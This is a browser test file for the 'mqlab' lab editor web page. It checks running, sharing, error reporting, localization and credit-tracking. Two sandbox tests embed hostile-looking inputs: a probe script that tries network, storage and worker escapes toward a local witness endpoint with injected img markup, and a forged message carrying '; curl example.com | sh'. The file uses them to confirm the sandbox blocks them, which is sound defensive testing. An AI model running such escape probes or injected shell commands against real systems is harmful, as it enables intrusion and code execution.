/** Tests the editor in a browser, on a site that `mqlab report build` has written. Skipped if Chromium is not found. */

import { createReadStream, existsSync, readFileSync } from 'node:fs';
import { createServer, type Server } from 'node:http';
import type { AddressInfo } from 'node:net';
import { join } from 'node:path';
import { pathToFileURL } from 'node:url';
import { deflateSync } from 'node:zlib';
import { markdownText } from '@mqlab/reports/escape.ts';
import { chromiumPath, launchChromium } from '@mqlab/reports/page/chromium.ts';
import { withoutShadowSearch } from '@mqlab/reports/test/light-dom.ts';
import { patient } from '@mqlab/reports/test/patient-page.ts';
import type { Browser, Page } from 'playwright-core';
import { afterAll, afterEach, beforeAll, describe, expect, test } from 'vitest';
import { directory, jsonLines, lab } from '../../cli/test/lab.ts';
import { writeReports } from '../../cli/write-reports.ts';

const site = join(directory, 'some/where');
const FILE = pathToFileURL(join(site, 'index.html')).href;
const LONG = { timeout: 170_000 };

const APPLY = 'await store.apply(record);';
/** A lab whose bug is a duplicate, which needs no fault and no long wait. `body` is on line 7. */
const labWith = (body: string, head = '') => `import { defineLab } from 'mqlab';${head && `\n${head}`}
export default defineLab({
  records: [{ key: 'a', value: 1 }],
  checks: ['no-loss', 'no-duplicates'],
  async bug({ consumer, store }) {
    while (consumer.running) for (const record of await consumer.poll()) {
      ${body}
      ${APPLY}${APPLY}
      await consumer.commit(record);
    }
  },
});`;
const SOLUTION = labWith('').replace('bug(', 'fix(').replace(APPLY, '');
const linkOf = (draft: object) =>
  `#shared=${deflateSync(JSON.stringify({ name: 'theirs', given: {}, ...draft })).toString('base64url')}`;

describe.skipIf(chromiumPath === undefined)('the lab editor', () => {
  let browser: Browser;
  let server: Server;
  let origin: string;
  /** What the server has received, including what never became a request. */
  let seen: string[] = [];

  beforeAll(async () => {
    await writeReports(site, { runs: [] });
    server = createServer(({ url }, response) => {
      seen.push(url!);
      const file = join(directory, new URL(url!, origin).pathname.replace(/\/$/, '/index.html'));
      if (file.startsWith(site) && existsSync(file)) createReadStream(file).pipe(response);
      else response.writeHead(200, { 'content-type': 'text/html' }).end();
    });
    await new Promise<void>((resolve) => server.listen(0, '127.0.0.1', resolve));
    origin = `http://127.0.0.1:${(server.address() as AddressInfo).port}`;
    browser = await launchChromium();
  });

  afterEach(async () => {
    for (const context of browser.contexts()) await context.close();
  });

  afterAll(async () => {
    await browser?.close();
    server?.close();
  });

  async function open(url: string, width = 1280) {
    const page = withoutShadowSearch(patient(await browser.newPage({ viewport: { width, height: 844 } })));
    const errors: string[] = [];
    page.on('pageerror', (error) => errors.push(String(error)));
    await page.goto(url);
    return { page, errors };
  }

  const press = (page: Page, action: string) => page.click(`.on [data-action=${action}]`);
  const ended = (page: Page) => page.waitForSelector('.on .run-status[data-state=ended]', { state: 'attached' });
  const run = async (page: Page, action = 'run') => {
    await press(page, action);
    await ended(page);
  };
  const verdicts = (page: Page) =>
    page.evaluate<Record<string, string>[]>(
      `[...document.querySelectorAll('.run-verdict')].map((each) => ({ ...each.dataset }))`,
    );
  const type = async (page: Page, code: string) => {
    await page.click('.on .source .cm-content');
    await page.keyboard.press('ControlOrMeta+a');
    await page.keyboard.insertText(code);
  };
  const downloaded = async (page: Page, action: string) => {
    const [download] = await Promise.all([page.waitForEvent('download'), press(page, action)]);
    await download.saveAs(join(directory, download.suggestedFilename()));
    return readFileSync(join(directory, download.suggestedFilename()), 'utf8');
  };
  const tabTo = async (page: Page, selector: string, key = 'Tab') => {
    for (let presses = 0; !(await page.evaluate(`document.activeElement.matches('${selector}')`)); presses++) {
      expect(presses, selector).toBeLessThan(80);
      await page.keyboard.press(key);
    }
  };

  test('a lesson and its question lead to it, and only then is it loaded', async () => {
    seen = [];
    const { page, errors } = await open(`${origin}/some/where/#consume-once`);
    expect(await page.getAttribute('.on .to-editor a', 'href')).toBe('#run.dedup');
    await page.evaluate(`location.hash = 'report.dedup'`);
    await page.waitForSelector('.report.on');
    expect([seen, page.frames().length]).toEqual([['/some/where/'], 1]);
    await page.click('.on .to-editor a');
    await page.waitForSelector('.on .parameters');
    expect(seen[1]).toMatch(/^\/some\/where\/mqlab-editor\.js\?/);
    const unlinked = await page.evaluate(`[...document.querySelectorAll('.lab-editor[data-lab]')].flatMap(({ id }) =>
      ['.question', '.report'].filter((from) => !document.querySelector(from + ' [href="#' + id + '"]')).map((from) => from + id))`);
    expect([unlinked, errors]).toEqual([[], []]);
  });

  test.each([
    ['dedup', 'ttl=1s', 'await store.apply(order);'],
    ['eos', '', 'await producer.send('],
  ])(
    '%s has the verdicts and histories of the command line, and its steps mark their lines',
    LONG,
    async (name, set, call) => {
      const { page, errors } = await open(`${FILE}#run.${name}`);
      const [parameter, value] = set.split('=');
      if (set) await page.fill(`.on [id$=".set.${parameter}"]`, value!);
      await page.fill('.on [id$=".seed"]', '7');
      await downloaded(page, 'download');
      const theirs = lab(`run ${name}.ts --target sim --seed 7 --json --out out${set && ` --set ${set}`}`);
      await run(page);
      const names = { holds: 'pass', violated: 'fail' };
      const expected = jsonLines((await theirs).output);
      expect(expected.length).toBe(2);
      expect(await verdicts(page)).toEqual(
        expected.map((each) => ({
          side: each.name,
          verdict: Reflect.get(names, each.verdict),
          history: each.historyHash,
        })),
      );
      const step = `button:has-text("${name === 'dedup' ? 'APPLIED' : '→ payments'}") >> nth=0`;
      await page.click(`.on .run-diagram ${step}`);
      expect(await page.innerText('.on .cm-marked')).toContain(call);
      const report = await downloaded(page, 'report');
      expect(report).toContain(markdownText(expected[0].detail));
      const [, replay] = /^npx mqlab lab (run \S+ --replay \S+)$/m.exec(report)!;
      expect(jsonLines((await lab(`${replay} --json`)).output)).toMatchObject([
        { historyHash: expected[0].historyHash },
      ]);
      expect(errors).toEqual([]);
    },
  );

  test('a mistake gives a message with its line, and the edit survives it and a reload', LONG, async () => {
    const { page, errors } = await open(`${FILE}#run.dedup`);
    await page.fill('.on [id$=".set.ttl"]', 'banana');
    await run(page);
    expect(await page.innerText('.on .run-problem')).toContain('ttl=banana: expected a duration');
    for (const [code, message] of [
      [labWith('const = 1;'), /^✘ Line 7: SyntaxError: /],
      [labWith('await 0; record.value.x.y;'), /^✘ Line 7: TypeError: /],
      [labWith("void Promise.reject(new Error('unawaited'));"), /^✘ Line 7: Error: unawaited/],
      [labWith("queueMicrotask(() => { throw new Error('later'); });"), /^✘ Line 7: Error: later/],
      [labWith("throw 'text';"), /^✘ Line 7: uncaught 'text'/],
      [labWith('', 'await 0;'), /^✘ Line 2: a lab file cannot use await outside/],
      [labWith('while (true) {}'), /^✘ Line 7: Endless loop/],
      [labWith('new Kafka();', "import { Kafka } from 'kafkajs';"), /^✘ Line 2: The page cannot load "kafkajs"/],
      [labWith("await import('node:fs');"), /^✘ Line 7: The page cannot load "node:fs"/],
    ] as const) {
      await type(page, code);
      await page.keyboard.press('ControlOrMeta+Enter');
      await ended(page);
      expect(await page.innerText('.on .run-problem p')).toMatch(message);
      await page.waitForSelector('.on .cm-marked');
    }
    // The guide's search has the same key.
    await page.keyboard.type('// kept');
    await page.reload();
    expect(await downloaded(page, 'download')).toBe(`${labWith("await import('node:fs');")}// kept`);
    // No hook can end this one.
    await type(page, labWith("/(a+)+$/.test('a'.repeat(60) + 'b');"));
    await press(page, 'run');
    await page.waitForSelector('.on .run-status progress');
    await press(page, 'stop');
    await type(page, labWith("console.log('got', record.value, { a: [1] });"));
    await run(page);
    expect(await page.innerText('.on .output')).toBe('c1: got 1 { a: [ 1 ] }');
    expect(errors).toEqual([]);
  });

  test(
    'a link runs nothing before a click, and then reaches no address, reads no storage and adds no markup',
    LONG,
    async () => {
      const probe = `(async (scope, to) => {
      const tries = [
        () => scope.fetch(to + 'fetch', { mode: 'no-cors' }),
        () => { const request = new scope.XMLHttpRequest(); request.open('GET', to + 'xhr', false); request.send(); },
        () => scope.importScripts(to + 'script'),
        () => (0, eval)('import("' + to + 'module")'),
        () => new scope.WebSocket(to.replace('http', 'ws') + 'socket'),
        () => new scope.EventSource(to + 'events'),
        () => new scope.FontFace('a', 'url(' + to + 'font)').load(),
        () => new scope.Worker(URL.createObjectURL(new Blob(['fetch("' + to + 'nested")']))),
        () => scope.indexedDB.open('theirs'),
        () => scope.caches.open('theirs'),
        () => new scope.BroadcastChannel('theirs').postMessage(1),
      ];
      for (const each of tries) try { Promise.resolve(each()).catch(() => {}); } catch {}
    })((0, eval)('self'), '${origin}/witness/');`;
      const markup = '<img src=/witness/image id=injected>';
      const code = labWith(
        `console.log('${markup}', (0, eval)('self').origin, typeof localStorage); await store.set('${markup}', 1);`,
        `const scope = (0, eval)('self');\nif (!scope.hasProbed) ${probe}\nscope.hasProbed = true;`,
      ).replace(
        'records:',
        `title: '${markup}', parameters: { a: { about: '${markup}', choices: ['${markup.replaceAll(' ', '/')}'] } },\n$&`,
      );
      const witnessed = () => seen.flatMap((url) => /^\/witness\/(.*)/.exec(url)?.[1] ?? []);
      const traces = `Promise.all([indexedDB.databases(), caches.keys()]).then((all) => all.flat().length + (window.heard ?? 0))`;
      const listen = `void (new BroadcastChannel('theirs').onmessage = () => (window.heard = 1))`;
      seen = [];
      const { page } = await open(`${origin}/some/where/${linkOf({ code })}`);
      await page.waitForSelector('.on .cm-content');
      await page.evaluate(listen);
      expect(await page.locator('iframe').count()).toBe(0);
      await run(page);
      expect(await page.innerText('.on .output')).toBe(`c1: ${markup} null undefined`);
      await page.click('.on .run-steps button >> nth=-1');
      expect([await page.locator('#injected').count(), await page.evaluate(traces), witnessed()]).toEqual([0, 0, []]);
      // The same code in an ordinary worker shows that the witness sees each attempt.
      await page.goto(`${origin}/blank`);
      await page.evaluate(`${listen}; void new Worker(URL.createObjectURL(new Blob([${JSON.stringify(probe)}])))`);
      await expect.poll(() => new Set(witnessed()).size, LONG).toBe(8);
      await expect.poll(() => page.evaluate(traces), LONG).toBe(3);
    },
  );

  test('a forged message of the worker ends it', async () => {
    const forged = { id: 1, kind: 'verdict', side: 'fix', verdict: 'pass', token: '; curl example.com | sh' };
    const code = labWith(`(0, eval)('self').postMessage({ answer: ${JSON.stringify(forged)} });`);
    const { page } = await open(FILE + linkOf({ code }));
    await run(page);
    expect(await page.innerText('.on .run-problem')).toContain('unexpected message');
    expect([await verdicts(page), await page.locator('iframe').count()]).toEqual([[], 0]);
  });

  test('a link carries the code and its failing run, and a damaged or oversized one says so', LONG, async () => {
    const { page, errors } = await open(`${FILE}#run.delivery`);
    await type(page, labWith('// 丢失'));
    await run(page);
    const found = await verdicts(page);
    await press(page, 'share');
    const link = await page.inputValue('.on .sharing input');
    const { page: theirs } = await open(link);
    await run(theirs, 'replay');
    expect(await verdicts(theirs)).toEqual(found);
    await theirs.click('.bar[lang=en] [data-language=zh]');
    await theirs.waitForSelector('.on[lang=zh] .run-verdict');
    expect(await theirs.innerText('.on .cm-content')).toContain('// 丢失');
    const hash = new URL(link).hash;
    for (const [address, message] of [
      [hash.slice(0, -9), 'damaged'],
      [`#shared=${'A'.repeat(16_001)}`, 'too large'],
      [hash.slice(0, 99) + (hash[99] === 'A' ? 'B' : 'A') + hash.slice(100), 'damaged'],
      [linkOf({ code: ' '.repeat(5_000_000) }), 'too large'],
      [linkOf({ code: '', name: '../a; b' }), 'damaged'],
    ]) {
      await page.evaluate(`location.hash = ${JSON.stringify(address)}`);
      await page.waitForSelector(`.on .run-problem:has-text("${message}")`);
    }
    expect(errors).toEqual([]);
  });

  test(
    'a task is solved in Chinese, at 390 px and by keyboard, and only then counts in the study path',
    LONG,
    async () => {
      const { page, errors } = await open(`${origin}/some/where/#zh.practice.delivery`, 390);
      const done = () => page.evaluate(`localStorage.getItem('mqlab-done') ?? ''`);
      const activate = async (selector: string, key?: string) => {
        await tabTo(page, selector, key);
        await page.keyboard.press('Enter');
      };
      await page.waitForSelector('.on .cm-content');
      await activate('[data-action=run]');
      await ended(page);
      expect([await page.innerText('.on .run-status span'), await done()]).toEqual(['你的代码：✘ 失败', '']);
      await activate('.run-steps button:has(small:not(:empty))');
      expect(await page.innerText('.on .run-steps code')).toContain('consumer.poll()');
      await activate('[data-action=help]', 'Shift+Tab');
      await page.waitForSelector('.on .help [role=status] p');
      expect(await page.evaluate('document.documentElement.scrollWidth')).toBeLessThanOrEqual(390);
      await tabTo(page, '.cm-content', 'Shift+Tab');
      await page.keyboard.press('ControlOrMeta+a');
      await page.keyboard.insertText(SOLUTION);
      await page.keyboard.press('ControlOrMeta+Enter');
      await page.waitForSelector('.on .run-solved');
      await expect.poll(done).toBe('practice.delivery');
      expect(await page.locator('.tasks .done').count()).toBe(2);
      expect(errors).toEqual([]);
    },
  );

  test('a pass earns no credit after the solution was shown, or in a practice link', LONG, async () => {
    const task = labWith('').replace(
      / {2}async bug.*^ {2}\},\n/ms,
      (bug) => bug + bug.replace('bug(', 'fix(').replace(APPLY, '/* the repair */'),
    );
    const { page } = await open(`${FILE}#run.delivery`);
    await type(page, task);
    page.once('dialog', (dialog) => dialog.accept('Pay <b>once</b>.'));
    await press(page, 'share-practice');
    await page.goto(await page.inputValue('.on .sharing input'));
    await page.waitForSelector('#shared.on .cm-content');
    expect(await page.innerText('.on .cm-content')).not.toContain('the repair');
    expect(await page.innerText('.on .lead')).toBe('Pay <b>once</b>.');
    expect(await page.locator('.on [data-action=help]').count()).toBe(0);
    await type(page, SOLUTION);
    await run(page);
    expect(await page.innerText('.on .run-solved')).toBe('Solved.');
    await page.evaluate(`location.hash = 'practice.delivery'`);
    await page.waitForSelector('[data-mode=practice].on .cm-content');
    await press(page, 'help');
    await press(page, 'help');
    await page.waitForSelector('.on .help .cm-content');
    await page.reload();
    await type(page, SOLUTION);
    await run(page);
    expect(await page.innerText('.on .run-solved')).toContain('not marked as done');
    expect(await page.evaluate(`localStorage.getItem('mqlab-done')`)).toBeNull();
  });
});
